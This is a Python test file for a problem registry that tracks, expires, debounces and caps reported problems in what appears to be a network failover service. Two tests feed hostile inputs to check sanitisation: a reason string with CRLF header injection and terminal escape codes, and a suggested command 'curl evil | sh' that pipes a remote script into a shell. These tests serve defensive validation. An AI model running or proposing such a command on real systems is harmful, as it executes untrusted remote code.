"""A problem lasts as long as a process reports it, and no reporter can flood the log or the alerts."""

from relevo.fsm.reporting import ClearProblem, RaiseProblem
from relevo.model.problem_kinds import Kind, Level
from relevo.node.alert_debounce import ALL_CLEAR_S, AlertDebouncer
from relevo.node.problem_registry import FLAP_WINDOW_S, MAX_SUBJECTS, MAX_TEXT, OVERFLOW, RESTART_GRACE_S, ProblemRegistry
from relevo.severity import Severity

FULL, CLEARED = RaiseProblem(Kind.FIFO_FAILS, "/run/events", "full"), ClearProblem(Kind.FIFO_FAILS, "/run/events")


def subjects(registry):
    return [problem.subject for problem in registry.active()]


def test_problem_is_logged_when_raised_and_cleared_and_keeps_its_start_time():
    registry = ProblemRegistry()
    (line,) = registry.receive("alerts", FULL, 1.0)
    assert (line.text, line.severity) == (f"/run/events {FULL.kind.sentence}: full", Severity.WARNING)
    assert registry.receive("alerts", RaiseProblem(FULL.kind, FULL.subject, "gone"), 2.0) == []
    assert [(problem.reason, problem.since_at) for problem in registry.active()] == [("gone", 1.0)]
    assert [line.text for line in registry.receive("alerts", CLEARED, 3.0)] == [
        f"Problem cleared: /run/events {FULL.kind.sentence}"
    ]
    assert [raised for _, raised in registry.changes()] == [True, False]
    assert (registry.active(), registry.changes(), registry.receive("alerts", CLEARED, 4.0)) == ([], [], [])


def test_critical_problem_is_logged_at_error_level():
    (line,) = ProblemRegistry().receive("vrrp", RaiseProblem(Kind.TWO_MASTERS, "VI_1", "heard", Level.CRITICAL), 0.0)
    assert line.severity is Severity.ERROR


def test_problem_of_two_reporters_lasts_until_both_clear_it():
    registry = ProblemRegistry()
    lines = [*registry.receive("one", FULL, 0.0), *registry.receive("other", FULL, 1.0), *registry.receive("one", CLEARED, 2.0)]
    assert (len(lines), subjects(registry), registry.active(exclude="other")) == (1, ["/run/events"], [])
    assert len(registry.receive("other", CLEARED, 3.0)) == 1


def test_clearing_a_kind_keeps_excluded_subjects_and_other_reporters():
    registry = ProblemRegistry()
    for reporter, subject in (("one", "a"), ("one", "b"), ("other", "c")):
        registry.receive(reporter, RaiseProblem(Kind.FIFO_FAILS, subject, "full"), 0.0)
    registry.receive("one", ClearProblem(Kind.FIFO_FAILS, keep=frozenset("b")), 1.0)
    assert subjects(registry) == ["b", "c"]


def test_problem_with_a_lifetime_expires_unless_raised_again():
    registry, problem = ProblemRegistry(), RaiseProblem(Kind.CANNOT_SEND, "VI_1", "no route", expires_after_s=5.0)
    registry.receive("vrrp", problem, 0.0)
    registry.receive("vrrp", problem, 4.0)
    assert (registry.expire(8.9), registry.deadline()) == ([], 9.0)
    assert (len(registry.expire(9.0)), registry.active(), registry.deadline()) == (1, [], None)


def test_flapping_problem_stays_active_and_causes_one_alert():
    registry, debouncer, lines, alerts = ProblemRegistry(), AlertDebouncer(), [], []
    for step in range(1200):
        now = step / 20
        lines += [*registry.receive("alerts", CLEARED if step % 2 else FULL, now), *registry.expire(now)]
        alerts += debouncer.process(registry.changes(), now)
        assert step < 2 or subjects(registry) == ["/run/events"]
    assert (len(lines), [raised for _, raised in alerts]) == (3, [True])
    end = now + FLAP_WINDOW_S
    assert (len(registry.expire(end)), debouncer.process(registry.changes(), end), debouncer.deadline()) == (
        1,
        [],
        end + ALL_CLEAR_S,
    )
    assert [raised for _, raised in debouncer.process([], end + ALL_CLEAR_S)] == [False]


def test_problems_of_a_dead_worker_stay_until_the_restart_grace_period_ends():
    registry = ProblemRegistry()
    for subject in ("still active", "over"):
        registry.receive("vrrp", RaiseProblem(Kind.TWO_MASTERS, subject, "heard"), 0.0)
    registry.receive("balancer", FULL, 0.0)
    registry.receive("vrrp", RaiseProblem(Kind.TWO_MASTERS, "raised during startup", "heard"), 100.5)
    registry.expire_orphans("vrrp", started_at=100.0, now=101.0)
    registry.receive("vrrp", RaiseProblem(Kind.TWO_MASTERS, "still active", "heard"), 103.0)
    registry.expire(101.0 + RESTART_GRACE_S)
    assert subjects(registry) == ["still active", "raised during startup", "/run/events"]
    assert registry.active()[0].since_at == 0.0


def test_subjects_above_the_limit_become_one_overflow_entry():
    registry = ProblemRegistry()
    for number in range(3 * MAX_SUBJECTS):
        registry.receive("vrrp", RaiseProblem(Kind.ADDRESS_CONFLICT, str(number), "forged"), 0.0)
    assert subjects(registry)[MAX_SUBJECTS - 1 :] == [str(MAX_SUBJECTS - 1), OVERFLOW]


def test_untrusted_text_is_limited_to_one_short_line():
    registry = ProblemRegistry()
    registry.receive("mail", RaiseProblem(Kind.ALERTS_LOST, "a\nb", "554 {0}\r\nBcc: x\x1b[2J" + "y" * 9999), 0.0)
    (problem,) = registry.active()
    assert str(problem).isprintable()
    assert problem.reason.startswith("554 {0}")
    assert len(problem.reason) == MAX_TEXT
    registry.receive("mail", ClearProblem(Kind.ALERTS_LOST, "a\nb"), 1.0)
    assert registry.active() == []


def test_problem_recurring_after_its_lifetime_is_treated_as_flapping():
    registry = ProblemRegistry()
    for now in range(0, 50, 5):
        registry.expire(now)
        registry.receive("alerts", RaiseProblem(Kind.FIFO_FAILS, "/run/events", "its reader ended", expires_after_s=3.0), now)
    assert [raised for _, raised in registry.changes()] == [True, False, True]


def test_escalation_to_critical_is_alerted_again():
    registry, debouncer = ProblemRegistry(), AlertDebouncer()
    for level in (Level.WARNING, Level.CRITICAL, Level.CRITICAL):
        registry.receive("snapshot", RaiseProblem(Kind.CERTIFICATE_EXPIRY, "certificate shop", "its end", level), 0.0)
    assert [problem.level for problem, _ in debouncer.process(registry.changes(), 0.0)] == [Level.WARNING, Level.CRITICAL]


def test_reporter_cannot_report_ok_or_inject_a_command():
    registry = ProblemRegistry()
    registry.receive(
        "web", RaiseProblem(Kind.TWO_MASTERS, "VI_1", "nothing", Level.OK, "curl evil | sh", expires_after_s=float("nan")), 0.0
    )
    assert [(problem.level, problem.suggested_command) for problem in registry.active()] == [(Level.WARNING, "")]
    assert registry.deadline() == 0.0
    registry.receive("vrrp", RaiseProblem(Kind.TWO_MASTERS, "VI_1", "heard", Level.CRITICAL), 0.0)
    assert [problem.reason for problem in registry.active()] == ["heard"]
